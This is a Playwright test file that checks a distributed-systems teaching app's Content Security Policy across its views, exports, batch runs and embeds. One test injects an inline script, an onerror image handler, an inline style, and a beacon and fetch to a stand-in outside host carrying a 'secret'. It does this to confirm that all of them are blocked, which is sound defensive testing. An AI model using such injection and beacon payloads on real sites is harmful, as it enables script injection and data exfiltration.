import { expect, type Page } from '@playwright/test'
import { test } from '../pages/test.ts'
import { doneButton } from '../pages/compare.ts'
import { embedScrubber } from '../pages/embed.ts'
import { checkerVerdict } from '../pages/library.ts'
import { runBatch } from '../pages/batch.ts'
import { dropFile, laptop, openApp, openDrawer, press, waitUntilReady, openShareSection } from '../pages/app-shell.ts'
import { download } from '../pages/share.ts'
import { timelineViews, tabs } from '../pages/inspector.ts'
import { raftElection } from '../pages/site.ts'
import { killNode } from '../pages/stage.ts'
import { playToEnd, applyFix } from '../pages/playback.ts'

/** The Content Security Policy must allow everything that the app does, and block injected content. */

/** Returns a live list of the CSP violations in the page and its workers. */
async function collectCspViolations(page: Page): Promise<readonly string[]> {
  const violations: string[] = []
  page.on('console', (message) => {
    if (/Content Security Policy|Refused to/.test(message.text())) violations.push(message.text())
  })
  await page.exposeFunction('reportViolation', (text: string) => violations.push(text))
  await page.addInitScript(() => {
    addEventListener('securitypolicyviolation', ({ violatedDirective, blockedURI, sourceFile, lineNumber }) => {
      ;(window as unknown as { reportViolation: (text: string) => void }).reportViolation(
        `${violatedDirective}: ${blockedURI} at ${sourceFile}:${lineNumber}`,
      )
    })
  })
  return violations
}

test('no view, export, batch run, history check or embed violates the CSP', async ({ page }) => {
  const violations = await collectCspViolations(page)
  await page.setViewportSize(laptop.viewport)
  await openApp(page)
  await playToEnd(page)
  for (const tab of await tabs(page).all()) {
    await tab.click()
    await waitUntilReady(page)
  }
  await applyFix(page)
  await waitUntilReady(page)
  await doneButton(page).click()
  await killNode(page, 'S2')
  for (const key of Object.keys(timelineViews)) {
    await press(page, key)
    await waitUntilReady(page)
  }
  for (const name of ['Share', 'Many runs', 'Your work', 'Help and settings'] as const) {
    await openDrawer(page, name)
    await waitUntilReady(page)
    await press(page, 'Escape')
  }
  await openShareSection(page, 'Export as image')
  for (const kind of ['SVG', 'PNG']) await download(page, `Save the figure as ${kind}`)
  await press(page, 'Escape')
  await runBatch(page, '100')
  await press(page, 'Escape')
  await dropFile(
    page,
    'a.edn',
    '{:process 0, :type :invoke, :f :write, :value 1}\n{:process 0, :type :ok, :f :write, :value 1}',
  )
  await expect(checkerVerdict(page)).toHaveText('Linearizable')
  for (const theme of ['dark', 'projector']) await openApp(page, `?theme=${theme}`)
  await page.goto('/embed-example.html')
  await page.getByRole('button', { name: 'Jump to the partition' }).click()
  await expect(embedScrubber(page)).toHaveAttribute('aria-valuenow', '3050')
  expect(violations).toEqual([])
})

test('no kind of prerendered page violates the CSP', async ({ page }) => {
  const violations = await collectCspViolations(page)
  for (const path of ['course/consensus/', 'algorithms/', 'teach/', raftElection]) await openApp(page, path)
  await page.goto('/course/time-and-logical-clocks/read/')
  await expect(page.locator('article')).toBeVisible()
  await openApp(page, 'no/such/page/')
  expect(violations).toEqual([])
})

test('blocks and reports injected scripts, styles, images and requests', async ({ page }) => {
  const violations = await collectCspViolations(page)
  await openApp(page)
  const sent = await page.evaluate(async () => {
    const script = document.createElement('script')
    script.textContent = 'window.ran = true'
    document.body.append(script)
    const holder = document.createElement('div')
    holder.innerHTML = '<img src="x" onerror="window.ran = true"><b style="color: red">b</b>'
    document.body.append(holder)
    const beacon = new Image()
    beacon.src = 'https://elsewhere.example/?secret'
    return fetch('https://elsewhere.example/').catch(() => 'refused')
  })
  expect(sent).toBe('refused')
  for (const directive of ['script-src-elem', 'script-src-attr', 'style-src-attr', 'img-src', 'connect-src']) {
    await expect.poll(() => violations.join('\n')).toContain(`${directive}: `)
  }
  expect(await page.evaluate(() => 'ran' in window)).toBe(false)
})
